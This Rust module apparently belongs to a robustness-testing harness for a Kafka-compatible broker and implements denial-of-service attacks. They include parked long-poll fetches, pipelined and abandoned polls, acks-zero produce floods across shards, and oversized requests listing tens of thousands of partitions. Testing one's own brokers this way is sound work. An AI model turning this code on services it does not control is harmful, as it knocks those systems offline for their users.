//! Attacks with requests that are cheap to send but block or are expensive to serve.

use std::io::Write as _;
use std::net::TcpStream;
use std::time::Duration;

use wire::kafka::fetch::{FetchPartition, FetchRequest, FetchTopic};
use wire::kafka::list_offsets::{ListOffsetsPartition, ListOffsetsRequest, ListOffsetsTopic};
use wire::kafka::produce::PartitionProduceData;

use super::attacker::{Attacker, Reply};
use super::batches;

const VERSION: i16 = 12;
const CONNECTIONS_PER_THREAD: usize = 20;
/// Number of long polls pipelined on each connection.
const POLLS_PER_CONNECTION: usize = 64;

/// Builds a `Fetch` request for `count` partitions with a maximum wait of several weeks. `partition_at` maps
/// a position in the request to a partition index.
fn long_poll(
    attacker: &Attacker,
    count: i32,
    partition_at: impl Fn(i32) -> i32,
    session_epoch: i32,
) -> Vec<u8> {
    let partition = |position| FetchPartition {
        partition: partition_at(position),
        fetch_offset: i64::from(i32::MAX),
        partition_max_bytes: 1,
        ..Default::default()
    };
    let partitions = (0..count).map(partition).collect();
    let topic = FetchTopic { topic: attacker.topic(), partitions, ..Default::default() };
    let body = FetchRequest {
        max_wait_ms: i32::MAX,
        min_bytes: i32::MAX,
        session_epoch,
        topics: vec![topic],
        ..Default::default()
    };
    Attacker::request(VERSION, &body)
}

/// Builds a `Fetch` request that stays parked, because it never reaches `min_bytes` and has no error to
/// report.
fn parked_fetch(attacker: &Attacker) -> Vec<u8> {
    let body = FetchRequest {
        max_wait_ms: i32::MAX,
        min_bytes: i32::MAX,
        max_bytes: i32::MAX,
        topics: vec![FetchTopic {
            topic: attacker.topic(),
            partitions: vec![FetchPartition { partition_max_bytes: 1, ..Default::default() }; 300],
            ..Default::default()
        }],
        ..Default::default()
    };
    Attacker::request(VERSION, &body)
}

/// Pipelines dozens of long polls on each connection. Each poll lists the same partition hundreds of times.
pub fn parked_polls(attacker: &mut Attacker) {
    let polls = parked_fetch(attacker).repeat(POLLS_PER_CONNECTION);
    let mut held = Vec::new();
    for _ in 0..CONNECTIONS_PER_THREAD {
        held.push(send_best_effort(attacker, &polls));
    }
    attacker.stats.held += held.len() as u64;
    while attacker.is_running() {
        std::thread::sleep(Duration::from_millis(10));
    }
}

/// Opens a connection and writes as much of `bytes` as the broker accepts, which may be only the first
/// request.
fn send_best_effort(attacker: &Attacker, bytes: &[u8]) -> TcpStream {
    let mut stream = attacker.connect();
    stream.set_write_timeout(Some(Duration::from_millis(20))).unwrap();
    let _ = stream.write_all(bytes);
    stream
}

/// Sends long polls and disconnects immediately.
pub fn abandoned_polls(attacker: &mut Attacker) {
    let poll = parked_fetch(attacker);
    while attacker.is_running() {
        let mut stream = attacker.connect();
        stream.write_all(&poll).unwrap();
        drop(stream);
        attacker.stats.held += 1;
        std::thread::sleep(Duration::from_millis(2));
    }
}

/// Produces large batches to all partitions faster than the disk can write them. Half of the batches have to
/// cross to another shard.
pub fn cross_shard_flood(attacker: &mut Attacker) {
    let batch = batches::random_batch(900_000, &mut attacker.rng);
    let mut request = batches::produce_request(&attacker.topic(), 0, batch);
    let first = request.topic_data[0].partition_data[0].clone();
    for index in 1..4 {
        request.topic_data[0].partition_data.push(PartitionProduceData { index, ..first.clone() });
    }
    request.acks = 0;
    let request = Attacker::request(9, &request);
    let mut held: Vec<TcpStream> = (0..4).map(|_| attacker.connect()).collect();
    attacker.stats.held += held.len() as u64;
    for stream in &held {
        stream.set_write_timeout(Some(Duration::from_millis(20))).unwrap();
    }
    while attacker.is_running() {
        for stream in &mut held {
            // A partial write breaks the framing, so reconnect.
            if stream.write_all(&request).is_err() {
                *stream = attacker.connect();
                stream.set_write_timeout(Some(Duration::from_millis(20))).unwrap();
            }
        }
    }
}

/// Creates fetch sessions with thousands of nonexistent partitions.
pub fn sessions(attacker: &mut Attacker) {
    let request = long_poll(attacker, 20_000, |position| 1_000 + position, 0);
    let mut held = Vec::new();
    while attacker.is_running() && held.len() < CONNECTIONS_PER_THREAD {
        held.push(send_best_effort(attacker, &request));
        std::thread::sleep(Duration::from_millis(20));
    }
    attacker.stats.held += held.len() as u64;
    while attacker.is_running() {
        std::thread::sleep(Duration::from_millis(10));
    }
}

/// Sends requests of about 1 MB that list one partition tens of thousands of times, or list that many
/// nonexistent partitions.
pub fn repeated_partitions(attacker: &mut Attacker) {
    let partition =
        |partition_index| ListOffsetsPartition { partition_index, timestamp: -1, ..Default::default() };
    let topic = ListOffsetsTopic { name: attacker.topic(), partitions: vec![partition(0); 60_000] };
    let offsets = ListOffsetsRequest { replica_id: -1, topics: vec![topic], ..Default::default() };
    let requests = [
        Attacker::request(5, &offsets),
        long_poll(attacker, 30_000, |_| 0, -1),
        long_poll(attacker, 30_000, |position| 1_000 + position, -1),
    ];
    // Send at least one request: on a slow machine, building them may already take until the deadline.
    loop {
        let index = attacker.rng.below(requests.len());
        attacker.send_raw(&requests[index], Reply::Optional);
        if !attacker.is_running() {
            break;
        }
    }
}
